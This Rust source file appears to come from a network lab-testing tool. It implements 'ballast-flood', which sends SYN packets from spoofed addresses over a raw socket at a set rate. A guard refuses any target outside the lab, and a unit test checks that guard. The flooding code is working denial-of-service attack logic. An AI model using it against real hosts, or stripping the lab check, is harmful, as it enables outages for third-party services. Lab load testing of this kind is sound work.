//! A SYN flood from spoofed source addresses, inside a lab. The handshakes are never completed.
//!
//! Invariant: the target is always a lab address, and the sources are in the benchmarking range (RFC 2544). Responses
//! to them have no route out of the lab.

use std::net::{Ipv4Addr, SocketAddrV4};
use std::os::fd::OwnedFd;
use std::time::Duration;

use anyhow::{Context, Result, ensure};
use clap::Args;
use rustix::net::{AddressFamily, SendFlags, SocketType, ipproto, sendto, socket};
use tokio::time::{MissedTickBehavior, interval};

use crate::lab::{Host, is_of_labs};
use crate::process::Process;
use crate::programs;
use crate::tcp_packet::{TcpPacket, flags};

/// Interval between batches.
const BATCH_INTERVAL: Duration = Duration::from_millis(2);

/// The source network, 198.18.0.0/15, and its number of host bits.
const SOURCES: u32 = 0xc612_0000;
const SOURCE_BITS: u32 = 17;

/// The target and the rate of a flood.
#[derive(Clone, Copy, Debug, Args)]
pub struct FloodOptions {
    /// A lab address and port.
    pub target: SocketAddrV4,
    /// SYNs per second.
    #[arg(long, default_value_t = 10_000)]
    pub rate: u32,
}

/// A running flood. It stops when dropped.
#[derive(Debug)]
pub struct Flood {
    _process: Process,
}

impl Flood {
    /// Starts a flood from `host`.
    ///
    /// # Errors
    /// If the process cannot be started.
    pub async fn start(host: &Host, options: FloodOptions) -> Result<Self> {
        Self::start_through(host, &[], options).await
    }

    /// Like [`start`](Self::start), but runs the program through `wrapper`, such as `taskset -c 0`.
    ///
    /// # Errors
    /// If the process cannot be started.
    pub async fn start_through(
        host: &Host,
        wrapper: &[&str],
        options: FloodOptions,
    ) -> Result<Self> {
        let mut command = host.command_with(wrapper, programs::find("ballast-flood")?);
        command.arg(options.target.to_string()).arg(format!("--rate={}", options.rate));
        let log = host.dir()?.join("flood.log");
        Ok(Self { _process: Process::start_ready("ballast-flood", command, &log).await? })
    }
}

/// The implementation of `ballast-flood`. It runs until it is stopped.
///
/// # Errors
/// Without root, or if the target is not in a lab.
pub async fn run(options: FloodOptions) -> Result<()> {
    ensure!(is_of_labs(*options.target.ip()), "{} is not in a lab", options.target);
    let raw = socket(AddressFamily::INET, SocketType::RAW, Some(ipproto::RAW));
    let raw = raw.context("a raw socket, which needs root")?;
    println!("ready");
    let mut ticks = interval(BATCH_INTERVAL);
    // Skip batches that could not be sent in time. The rate is an upper limit.
    ticks.set_missed_tick_behavior(MissedTickBehavior::Skip);
    let batch = f64::from(options.rate) * BATCH_INTERVAL.as_secs_f64();
    let (mut due, mut number) = (0.0, 1);
    loop {
        ticks.tick().await;
        due += batch;
        while due >= 1.0 {
            due -= 1.0;
            number = next(number);
            send(&raw, options.target, number);
        }
    }
}

/// Yields every nonzero number once, in pseudorandom order (Marsaglia, "Xorshift RNGs", 2003).
fn next(number: u32) -> u32 {
    let number = number ^ (number << 13);
    let number = number ^ (number >> 17);
    number ^ (number << 5)
}

fn send(raw: &OwnedFd, target: SocketAddrV4, number: u32) {
    let source = Ipv4Addr::from(SOURCES | (number >> (32 - SOURCE_BITS)));
    let port = 1_024 | (number & 0xffff) as u16;
    let packet = TcpPacket {
        source: SocketAddrV4::new(source, port),
        target,
        flags: flags::SYN,
        sequence: number,
        acknowledgement: 0,
        content: &[],
    };
    // If a queue is full, the packet is skipped.
    let to = SocketAddrV4::new(*target.ip(), 0);
    let _left_out = sendto(raw, &packet.to_bytes(), SendFlags::empty(), &to);
}

#[cfg(test)]
mod tests {
    use super::*;

    #[tokio::test]
    async fn nothing_outside_a_lab_is_flooded() {
        let target = "192.0.2.1:80".parse().unwrap();
        let refused = run(FloodOptions { target, rate: 1 }).await.unwrap_err();
        assert_eq!(refused.to_string(), "192.0.2.1:80 is not in a lab");
    }
}
